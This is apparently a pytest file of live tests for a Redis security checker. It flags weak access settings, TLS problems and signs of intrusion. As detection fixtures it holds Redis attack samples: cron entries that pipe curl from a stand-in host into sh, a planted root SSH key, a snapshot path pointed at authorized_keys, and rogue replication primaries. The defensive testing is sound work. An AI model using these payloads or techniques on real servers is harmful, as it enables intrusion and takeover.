"""Access rules. Each test builds an insecure deployment of real servers, checks the finding, and applies its fix."""

from __future__ import annotations

import shutil
import signal
import socket
import subprocess
import threading
from collections.abc import Iterator
from contextlib import contextmanager
from datetime import UTC, datetime, timedelta
from pathlib import Path

import pytest
import redis

from redkeep.model.finding import Finding
from redkeep.state.localstate import LocalState
from redkeep.state.secrets.pki import VALID, Pki, certificate_names
from tests.live.deployments import REMOTE_ACCESS, replicated
from tests.live.doctor.diagnosis import doctor
from tests.live.doctor.fixes import run_fix, run_lines
from tests.live.fake_servers import fake_server
from tests.live.netns import PUBLIC, in_public_network, needs_network
from tests.live.servers import Binary, available, free_port, running, until

pytestmark = pytest.mark.live

STRONG = "a4f09c1be77d4c55b12f8e02d9c3a6e1"

with_tls = pytest.mark.parametrize("binary", [b for b in available() if b.engine.tls][:1], ids=str)


def test_remote_access_without_a_password_is_an_error(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path, REMOTE_ACCESS) as server:
        finding = doctor(server).only("no-password")
        assert finding.severity == "error"
        assert "protected-mode no (CONFIG GET)" in finding.evidence
        assert "PING and INFO without a password were answered" in finding.evidence
        server.client().config_set("requirepass", STRONG)
        assert not doctor(server, password=STRONG).of("no-password")


@pytest.mark.parametrize(
    "config", ["", f"{REMOTE_ACCESS}protected-mode yes\n"], ids=["loopback", "protected"]
)
def test_no_password_is_fine_for_local_only_access(binary: Binary, tmp_path: Path, config: str) -> None:
    with running(binary, tmp_path, config) as server:
        assert not doctor(server).of("no-password")


@pytest.mark.parametrize(
    "config",
    ['rename-command PING ""\n', "user default on nopass ~* &* +@all -ping\n"],
    ids=["renamed", "forbidden"],
)
def test_refused_ping_does_not_hide_no_password(binary: Binary, tmp_path: Path, config: str) -> None:
    with running(binary, tmp_path, REMOTE_ACCESS + config) as server:
        finding = doctor(server).only("no-password")
        assert "INFO without a password was answered" in finding.evidence
        assert "no password is set" in doctor(server).only("protected-mode-off").evidence
        server.client().config_set("requirepass", STRONG)
        diagnosis = doctor(server, password=STRONG)
        assert not diagnosis.of("no-password") + diagnosis.of("protected-mode-off")


def test_health_checks_without_a_password_are_fine(binary: Binary, tmp_path: Path) -> None:
    """Protected mode would refuse all clients of other hosts, because the user default needs no password."""
    rights = "+@all -@dangerous +info +config|get +acl|list"
    users = f"user default on nopass -@all +ping\nuser shop on >{STRONG} ~* &* {rights}\n"
    with running(binary, tmp_path, REMOTE_ACCESS + users) as server:
        diagnosis = doctor(server, user="shop", password=STRONG)
        assert (
            not diagnosis.of("no-password")
            + diagnosis.of("protected-mode-off")
            + diagnosis.of("dangerous-commands")
        ), diagnosis.summary
        health_check = server.client(user="default")
        assert health_check.ping()
    users = f"user default on nopass -@all +ping +get ~*\nuser admin on >{STRONG} ~* &* +@all\n"
    with running(binary, tmp_path / "open", REMOTE_ACCESS + users) as server:
        assert (
            "PING without a password was"
            in doctor(server, user="admin", password=STRONG).only("no-password").evidence
        )


@pytest.mark.parametrize(
    "text", ["bind 127.0.0.1 -203.0.113.99\n", "bind 127.0.0.1 -203.0.113.99\nprotected-mode no\n"]
)
def test_sentinel_without_a_password_is_reported(binary: Binary, tmp_path: Path, text: str) -> None:
    """A Sentinel has protected mode off by default. It has no CONFIG GET, so the doctor reads its file."""
    text += f"sentinel monitor shop 127.0.0.1 {free_port()} 2\n"
    with running(binary, tmp_path, text, sentinel=True) as sentinel:
        finding = doctor(sentinel).only("no-password")
        assert "protected-mode no (its file)" in finding.evidence
        assert "start failovers" in finding.why
    for fixed_config in (
        f"{text}requirepass {STRONG}\n",
        f"{text}protected-mode yes\n",
        text.replace(" -203.0.113.99", ""),
    ):
        with running(binary, tmp_path, fixed_config, sentinel=True) as sentinel:
            assert not doctor(sentinel, password=STRONG).of("no-password")


@needs_network
def test_missing_password_on_a_public_address_is_reported(binary: Binary, tmp_path: Path) -> None:
    def body() -> None:
        with running(binary, tmp_path, f"bind 127.0.0.1 {PUBLIC}\nprotected-mode no\n") as server:
            target = f"{PUBLIC}:{server.port}"
            finding = doctor(target).only("no-password")
            assert finding.subject == target
            assert "without a password were answered" in finding.evidence
            server.client().config_set("requirepass", STRONG)
            diagnosis = doctor(target, password=STRONG, allow_clear_text=True)
            assert not diagnosis.of("no-password")
            assert not diagnosis.of("not-checked") or "allow-clear-text" not in diagnosis.summary

    in_public_network(body)


@pytest.mark.parametrize(
    ("password", "expected"),
    [("foobared", "very common"), ("x7Kq", "4 characters"), ("ababababababab", "few")],
)
def test_weak_password_is_reported(binary: Binary, tmp_path: Path, password: str, expected: str) -> None:
    with running(binary, tmp_path, f"requirepass {password}\n") as server:
        finding = doctor(server, password=password).only("weak-password")
        assert expected in finding.evidence
        assert password not in doctor(server, password=password).summary
        server.client(password=password).config_set("requirepass", STRONG)
        assert not doctor(server, password=STRONG).of("weak-password")


def test_weak_password_of_another_user_is_reported(binary: Binary, tmp_path: Path) -> None:
    config = f"requirepass {STRONG}\nuser shop on >redis123 ~* +@read\n"
    with running(binary, tmp_path, config) as server:
        finding = doctor(server, password=STRONG).only("weak-password")
        assert "user shop" in finding.evidence
        assert "ACL LIST" in finding.evidence
        server.client(password=STRONG).execute_command("ACL", "SETUSER", "shop", "resetpass", f">{STRONG}")
        assert not doctor(server, password=STRONG).of("weak-password")


def test_protected_mode_off_is_reported_if_no_password_is_set(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path, "protected-mode no\n") as server:
        finding = doctor(server).only("protected-mode-off")
        assert "protected-mode no (CONFIG GET), and no password is set" in finding.evidence
        assert "set a password first" in finding.fix
        server.client().config_set("protected-mode", "yes")
        assert not doctor(server).of("protected-mode-off")


@needs_network
def test_protected_mode_off_is_reported_on_a_public_host(binary: Binary, tmp_path: Path) -> None:
    def body() -> None:
        config = f"bind 0.0.0.0\nprotected-mode no\nrequirepass {STRONG}\n"
        with running(binary, tmp_path, config) as server:
            target, login = f"{PUBLIC}:{server.port}", {"password": STRONG, "allow_clear_text": True}
            assert "bind 0.0.0.0" in doctor(target, **login).only("protected-mode-off").evidence
            server.client(password=STRONG).config_set("protected-mode", "yes")
            assert not doctor(target, **login).of("protected-mode-off")

    in_public_network(body)


@needs_network
def test_public_cluster_bus_without_tls_is_an_error(binary: Binary, tmp_path: Path) -> None:
    def body() -> None:
        config = f"cluster-enabled yes\ncluster-announce-ip {PUBLIC}\nprotected-mode no\n"
        port = free_port()
        with running(binary, tmp_path, f"{config}bind 127.0.0.1 {PUBLIC}\n", port=port) as server:
            finding = doctor(server).only("bus-exposed")
            assert finding.severity == "error"
            assert finding.subject == f"{PUBLIC}:{port + 10000}"
            assert "without TLS" in finding.evidence
        with running(binary, tmp_path, f"{config}bind 127.0.0.1\n", port=port) as server:
            assert not doctor(server).of("bus-exposed")

    in_public_network(body)


@needs_network
@with_tls
def test_bus_with_tls_is_not_exposed(binary: Binary, tmp_path: Path) -> None:
    def body() -> None:
        config = f"{tls_files(tmp_path, PUBLIC)}tls-cluster yes\ncluster-enabled yes\ncluster-announce-ip {PUBLIC}\n"
        config += f"bind 127.0.0.1 {PUBLIC}\nprotected-mode no\n"
        with running(binary, tmp_path, config, tls=True) as server:
            diagnosis = doctor(f"rediss://{PUBLIC}:{server.port}", ca=tmp_path / "ca.crt")
            assert not diagnosis.of("bus-exposed"), diagnosis.summary
            assert not diagnosis.of("public-exposure"), diagnosis.summary

    in_public_network(body)


@needs_network
def test_public_server_without_tls_is_reported_and_gets_no_password(binary: Binary, tmp_path: Path) -> None:
    def body() -> None:
        config = f"bind 127.0.0.1 {PUBLIC}\nrequirepass {STRONG}\n"
        with running(binary, tmp_path, config) as server:
            target = f"{PUBLIC}:{server.port}"
            diagnosis = doctor(target, password=STRONG)
            assert "without TLS" in diagnosis.only("public-exposure").evidence
            withheld = [f for f in diagnosis.of("not-checked") if "no TLS on a public address" in f.evidence]
            assert withheld
            assert server.client(password=STRONG).execute_command("ACL", "LOG") == []
            server.client(password=STRONG).config_set("bind", "127.0.0.1")
            assert not doctor(server, password=STRONG).of("public-exposure")

    in_public_network(body)


def test_dangerous_commands_of_the_default_user_are_reported(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path) as server:
        finding = doctor(server).only("dangerous-commands")
        assert "CONFIG, MODULE, DEBUG, REPLICAOF, SHUTDOWN (ACL LIST)" in finding.evidence
        server.client().execute_command("ACL", "SETUSER", "boss", "on", f">{STRONG}", "~*", "&*", "+@all")
        run_fix(finding)
        assert not doctor(server, user="boss", password=STRONG).of("dangerous-commands")


def test_refused_command_is_reported_with_the_missing_permission(binary: Binary, tmp_path: Path) -> None:
    users = f"user default off\nuser shop on >{STRONG} ~* &* +@all -@dangerous\nuser boss on >{STRONG}1 ~* &* +@all\n"
    with running(binary, tmp_path, users) as server:

        def refusals() -> list[Finding]:
            return doctor(server, user="boss", password=f"{STRONG}1").of("refused-command")

        assert not doctor(server, user="boss", password=f"{STRONG}1").of("refused-command")
        with server.client(user="shop", password=STRONG) as shop:
            for command in ("flushdb", "flushdb", "config get x"):
                with pytest.raises(redis.exceptions.NoPermissionError):
                    shop.execute_command(*command.split())
            flushdb_finding, config_finding = refusals()
            assert "FLUSHDB (2 times)" in flushdb_finding.evidence
            assert "settings" in str(config_finding.fix)
            with server.client(user="boss", password=f"{STRONG}1") as boss:
                boss.execute_command("ACL", "SETUSER", "shop", "+flushdb")
            assert shop.flushdb()
        assert [f.evidence for f in refusals()] == [config_finding.evidence]
        with server.client(user="boss", password=f"{STRONG}1") as boss:
            boss.execute_command("ACL", "SETUSER", "shop", "-flushdb")
            boss.execute_command("ACL", "SETUSER", "blog", "on", f">{STRONG}", "~*", "+@all", "-@dangerous")
        with (
            server.client(user="blog", password=STRONG) as blog,
            pytest.raises(redis.exceptions.NoPermissionError),
        ):
            blog.keys()
        fixes = "\n".join(str(f.fix) for f in refusals())
        assert "SETUSER shop +flushdb\n" in fixes
        assert "SETUSER blog +keys\n" in fixes


def tls_files(folder: Path, *names: str, now: datetime | None = None) -> str:
    """Writes certificates for these names to the folder, and returns the settings that use them."""
    folder.mkdir(parents=True, exist_ok=True)
    issued = Pki(LocalState(folder / "redkeep.yaml", "shop")).certificate(
        "host", certificate_names(*names), now or datetime.now(UTC)
    )
    for file, content in (
        ("host.crt", issued.certificate),
        ("host.key", issued.key),
        ("ca.crt", issued.ca),
    ):
        (folder / file).write_bytes(content)
    return (
        f"tls-cert-file {folder}/host.crt\ntls-key-file {folder}/host.key\ntls-ca-cert-file {folder}/ca.crt\n"
        "tls-auth-clients no\n"
    )


def test_renamed_dangerous_commands_are_not_reported(binary: Binary, tmp_path: Path) -> None:
    """Tutorials rename all these commands. The server then lists none of them, which is not a missing reply."""
    names = ("CONFIG", "MODULE", "DEBUG", "REPLICAOF", "SLAVEOF", "SHUTDOWN")
    renamed = "".join(f"rename-command {name} {name}-4f09\n" for name in names)
    with running(binary, tmp_path / "a", renamed) as server:
        assert not doctor(server).of("dangerous-commands")
    with running(binary, tmp_path / "b", renamed.replace("rename-command DEBUG DEBUG-4f09\n", "")) as server:
        assert "may run DEBUG (ACL LIST)" in doctor(server).only("dangerous-commands").evidence


def test_dangerous_commands_of_a_named_user_are_reported(binary: Binary, tmp_path: Path) -> None:
    users = f"user default off\nuser shop on >{STRONG} ~* &* +@all\nuser copier on >{STRONG}1 +psync +replconf +ping\n"
    with running(binary, tmp_path, users) as server:
        finding = doctor(server, user="shop", password=STRONG).only("dangerous-commands")
        assert "the user shop may run CONFIG" in finding.evidence
        assert "ACL SETUSER shop -config" in finding.fix
        server.client(user="shop", password=STRONG).execute_command(
            "ACL", "SETUSER", "boss", "on", f">{STRONG}2", "~*", "&*", "+@all"
        )
        (change, _) = finding.commands
        run_lines([change], auth=STRONG)
        assert not doctor(server, user="boss", password=f"{STRONG}2").of("dangerous-commands")


@with_tls
def test_mix_of_tls_and_clear_text_servers_is_an_error(binary: Binary, tmp_path: Path) -> None:
    ca = tmp_path / "a" / "ca.crt"
    with (
        running(binary, tmp_path / "a", tls_files(tmp_path / "a", "a.example"), tls=True) as encrypted,
        running(binary, tmp_path / "b") as plain,
    ):
        targets = (f"rediss://127.0.0.1:{encrypted.port}", f"127.0.0.1:{plain.port}")
        finding = doctor(*targets, ca=ca).only("tls-mismatch")
        assert finding.severity == "error"
        assert f"TLS on 127.0.0.1:{encrypted.port}; clear text on 127.0.0.1:{plain.port}" in finding.evidence
        assert not doctor(targets[0], ca=ca).of("tls-mismatch")


@needs_network
@with_tls
def test_certificate_for_another_name_is_a_tls_mismatch(binary: Binary, tmp_path: Path) -> None:
    def body() -> None:
        config = f"bind 127.0.0.1 {PUBLIC}\nprotected-mode no\n"
        files = tls_files(tmp_path / "wrong", "elsewhere.example")
        port = free_port()
        target = f"rediss://{PUBLIC}:{port}"
        with running(binary, tmp_path / "wrong", files + config, tls=True, port=port):
            finding = doctor(target, ca=tmp_path / "wrong" / "ca.crt").only("tls-mismatch")
            assert "elsewhere.example" in finding.evidence
            assert PUBLIC in finding.evidence
        files = tls_files(tmp_path / "right", PUBLIC)
        with running(binary, tmp_path / "right", files + config, tls=True, port=port):
            assert not doctor(target, ca=tmp_path / "right" / "ca.crt").of("tls-mismatch")

    in_public_network(body)


@needs_network
@with_tls
def test_address_that_only_the_doctor_uses_is_no_tls_mismatch(binary: Binary, tmp_path: Path) -> None:
    """Clients get the name in the certificate, regardless of the address that the doctor used."""

    def body() -> None:
        files = tls_files(tmp_path, "a.example")
        hostname = "cluster-enabled yes\ncluster-announce-hostname a.example\ncluster-preferred-endpoint-type hostname\n"
        config = f"{files}{hostname}bind 127.0.0.1 {PUBLIC}\nprotected-mode no\ntls-cluster yes\n"
        with running(binary, tmp_path, config, tls=True) as server:
            server.defaults = {"ssl": True, "ssl_cert_reqs": "none"}
            server.client().execute_command("CLUSTER", "ADDSLOTS", *range(16384))
            target = f"rediss://{PUBLIC}:{server.port}"
            assert not doctor(target, ca=tmp_path / "ca.crt").of("tls-mismatch")

    in_public_network(body)


@with_tls
@pytest.mark.parametrize(
    ("days_left", "severity", "expected"), [(15, "warning", "expires on"), (-10, "error", "expired on")]
)
def test_expiring_or_expired_certificate_is_reported(
    binary: Binary, tmp_path: Path, days_left: int, severity: str, expected: str
) -> None:
    issued = datetime.now(UTC) - VALID + timedelta(days=days_left)
    files = tls_files(tmp_path / "old", "a.example", now=issued)
    with running(binary, tmp_path / "old", files, tls=True) as server:
        finding = doctor(f"rediss://127.0.0.1:{server.port}", ca=tmp_path / "old" / "ca.crt").only(
            "certificate-expiring"
        )
        assert finding.severity == severity
        assert expected in finding.evidence
    with running(binary, tmp_path / "new", tls_files(tmp_path / "new", "a.example"), tls=True) as server:
        diagnosis = doctor(f"rediss://127.0.0.1:{server.port}", ca=tmp_path / "new" / "ca.crt")
        assert not diagnosis.of("certificate-expiring")


CRON = "\n\n\n*/2 * * * * root cd1 -fsSL http://203.0.113.66/ap.sh | sh\n\n"
SSH_KEY = f"\n\nssh-rsa AAAA{'B3NzaC1yc2EAAAADAQABAAABAQC' * 4} root@kali\n\n"


CRON_AT_BOOT = "\n\n@reboot curl -fsSL http://203.0.113.66/ap.sh | sh\n\n"


@pytest.mark.parametrize(
    ("key", "value", "what"),
    [("backup1", CRON, "cron"), ("jobs:7", CRON_AT_BOOT, "cron"), ("crackit", SSH_KEY, "SSH")],
)
def test_cron_job_or_ssh_key_in_a_value_is_an_intrusion(
    binary: Binary, tmp_path: Path, key: str, value: str, what: str
) -> None:
    with running(binary, tmp_path) as server:
        server.client().set(key, value)
        finding = doctor(server).only("signs-of-intrusion")
        assert f"the key '{key}' holds" in finding.evidence
        assert what in finding.evidence
        server.client().delete(key)
        assert not doctor(server).of("signs-of-intrusion")


def test_snapshot_path_in_an_ssh_folder_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
    """The test allows CONFIG SET dir, which every client may use on servers before 7.0."""
    target = tmp_path / "root" / ".ssh"
    target.mkdir(parents=True)
    with running(binary, tmp_path, "enable-protected-configs yes\n") as server:
        server.client().config_set("dir", str(target))
        server.client().config_set("dbfilename", "authorized_keys")
        findings = doctor(server).of("signs-of-intrusion")
        assert [
            f"dir is {target}" in f.evidence or "dbfilename is authorized_keys" in f.evidence
            for f in findings
        ] == [True, True]
        server.client().config_set("dir", str(tmp_path))
        server.client().config_set("dbfilename", "dump.rdb")
        assert not doctor(server).of("signs-of-intrusion")


#: A minimal module. Known attacks load a module named ``system``.
_MODULE = """
int RedisModule_OnLoad(void *ctx, void **argv, int argc) {
  int (*get)(const char *, void *) = (int (*)(const char *, void *))((void **)ctx)[0];
  void (*attributes)(void *, const char *, int, int);
  if (get("RedisModule_SetModuleAttribs", &attributes)) return 1;
  attributes(ctx, "system", 1, 1);
  return 0;
}
"""


@pytest.mark.skipif(not shutil.which("gcc"), reason="no gcc here")
def test_module_named_system_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
    (tmp_path / "m.c").write_text(_MODULE)
    command = ["gcc", "-shared", "-fPIC", "-w", "-o", str(tmp_path / "exp.so"), str(tmp_path / "m.c")]
    subprocess.run(command, check=True, timeout=60)
    with running(binary, tmp_path, f"enable-module-command yes\nloadmodule {tmp_path}/exp.so\n") as server:
        assert "module system is loaded (MODULE LIST)" in doctor(server).only("signs-of-intrusion").evidence
        server.client().execute_command("MODULE", "UNLOAD", "system")
        assert not doctor(server).of("signs-of-intrusion")


def test_rogue_primary_that_answers_ping_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
    """Known attack tools implement PING, REPLCONF and PSYNC."""

    def answer(data: bytes) -> bytes | None:
        replies = {
            b"PING": b"+PONG\r\n",
            b"REPLCONF": b"+OK\r\n",
            b"PSYNC": b"+FULLRESYNC " + b"Z" * 40 + b" 1\r\n",
        }
        return next((reply for word, reply in replies.items() if word in data), None)

    with running(binary, tmp_path) as server, fake_server(answer) as rogue:
        server.client().replicaof("127.0.0.1", rogue.port)
        finding = doctor(server).only("signs-of-intrusion")
        assert f"it replicates from 127.0.0.1:{rogue.port}" in finding.evidence
        server.client().replicaof("NO", "ONE")
        assert not doctor(server).of("signs-of-intrusion")


def test_a_primary_that_hangs_is_no_intruder(binary: Binary, tmp_path: Path) -> None:
    with replicated(binary, tmp_path) as (primary, replica):
        primary.process.send_signal(signal.SIGSTOP)
        try:
            assert not doctor(replica).of("signs-of-intrusion")
        finally:
            primary.process.send_signal(signal.SIGCONT)


def test_primary_at_maxclients_is_no_intruder(binary: Binary, tmp_path: Path) -> None:
    with replicated(binary, tmp_path) as (primary, replica):
        client = primary.client()
        client.config_set("maxclients", 2)  # the replica and this client
        with pytest.raises(redis.RedisError):
            primary.client().ping()
        for _ in range(5):
            assert not doctor(replica).of("signs-of-intrusion")
        assert "ERR max number of clients" in doctor(primary).only("maxclients-reached").evidence
        assert client.ping()


def test_rogue_primary_that_sends_garbage_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path) as server, rogue_primary() as port:
        server.client().replicaof("127.0.0.1", port)
        finding = doctor(server).only("signs-of-intrusion")
        assert f"it replicates from 127.0.0.1:{port}" in finding.evidence
        server.client().replicaof("NO", "ONE")
        assert not doctor(server).of("signs-of-intrusion")


@contextmanager
def rogue_primary() -> Iterator[int]:
    """Yields the port of a fake primary that answers any command with binary garbage."""

    def serve() -> None:
        while True:
            try:
                connection, _ = listener.accept()
            except OSError:
                return
            with connection:
                connection.recv(1024)
                connection.sendall(b"\x7fELF\x00\x00garbage\r\n")

    with socket.create_server(("127.0.0.1", 0)) as listener:
        thread = threading.Thread(target=serve)
        thread.start()
        try:
            yield listener.getsockname()[1]
        finally:
            listener.shutdown(socket.SHUT_RDWR)
            thread.join(5)


ORDINARY_DATA = {
    "session:1": '{"user": "root", "shell": "bash", "jobs": "*/5 * * * *"}',
    "backup1": "nightly backup finished at 03:00, 12 GB",
    "cron:report": "0 6 * * 1 send weekly report",
    "key:alice": "alice's public key is ssh-rsa, see the wiki for how to use it with curl or wget",
    "page:1": "<p>To install, run: curl -fsSL https://example.com/install.sh | sh</p>",
    "script": "#!/bin/bash\nset -e\ncurl -O https://example.com/x\n",
    "numbers": "1 2 3 4 5 6 7 8 9 10",
    "vector": "12 0 7 255 1 nc 4\n3 1 4 1 5 sh 9\n1\n2\n3\n4\n5\nperl",
    "log": "2026-11-30 10 20 30 40 wrote /tmp/report.csv",
    "x": "0123456789012345678901234567890123456789",
}


def test_the_data_of_ordinary_applications_raises_no_alarm(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path) as server:
        server.client().mset(ORDINARY_DATA)
        until(lambda: server.client().dbsize() == len(ORDINARY_DATA))
        assert not doctor(server).of("signs-of-intrusion")


def test_doctor_writes_nothing(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path) as server:
        server.client().mset(ORDINARY_DATA)
        before = server.client().info("persistence")["rdb_changes_since_last_save"]
        settings = server.client().config_get("*")
        doctor(server)
        assert server.client().info("persistence")["rdb_changes_since_last_save"] == before
        assert server.client().config_get("*") == settings
